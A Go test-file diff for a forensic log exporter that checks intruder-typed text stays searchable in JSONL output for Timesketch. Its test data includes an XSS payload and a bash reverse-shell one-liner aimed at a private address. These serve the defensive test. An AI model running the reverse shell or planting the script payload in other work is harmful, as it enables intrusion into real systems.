@@ -45,6 +45,26 @@ func TestALineHasTheFieldsThatTimesketchNeeds(t *testing.T) {
 	}
 }
 
+// An investigator searches the lines for what an intruder typed. Only the two
+// characters that JSON cannot hold as they are may stand in the way of that.
+func TestPrintableTextCanBeSearchedFor(t *testing.T) {
+	texts := []string{"<script>alert(1)</script>", "bash -i >& /dev/tcp/10.0.0.1/4444 0>&1", "é<ü>&"}
+	for c := ' '; c <= '~'; c++ {
+		if c != '"' && c != '\\' {
+			texts = append(texts, string(c), strings.Repeat(string(c), 20))
+		}
+	}
+	for _, text := range texts {
+		e := rebuild.Entry{Host: "web-1", Time: noon, Data: []byte(text)}
+		valid, _ := written(t, Options{Format: JSONL}, e)
+		for _, line := range [][]byte{valid, AppendApart(nil, e, "why")} {
+			if !bytes.Contains(line, []byte(`message":"`+text+`"`)) {
+				t.Errorf("a search for %s misses %s", text, line)
+			}
+		}
+	}
+}
+
 func FuzzNothingIsInjected(f *testing.F) {
 	for c := range 256 {
 		f.Add([]byte("eight by" + string([]byte{'t', 'e', byte(c)}) + "s and more"))
@@ -73,7 +93,7 @@ func FuzzNothingIsInjected(f *testing.F) {
 		if err := json.Unmarshal(apart, &got); err != nil || got.Message != nil {
 			t.Fatalf("%s could pass for a valid entry (%v)", apart, err)
 		}
-		if err := json.Unmarshal(line, &got); err != nil || bytes.ContainsAny(line, "<>&") {
+		if err := json.Unmarshal(line, &got); err != nil {
 			t.Fatalf("%s: %v", line, err)
 		}
 		if utf8.Valid(data) && (*got.Message != string(data) || got.Base64 != nil) || !utf8.Valid(data) && !bytes.Equal(got.Base64, data) {
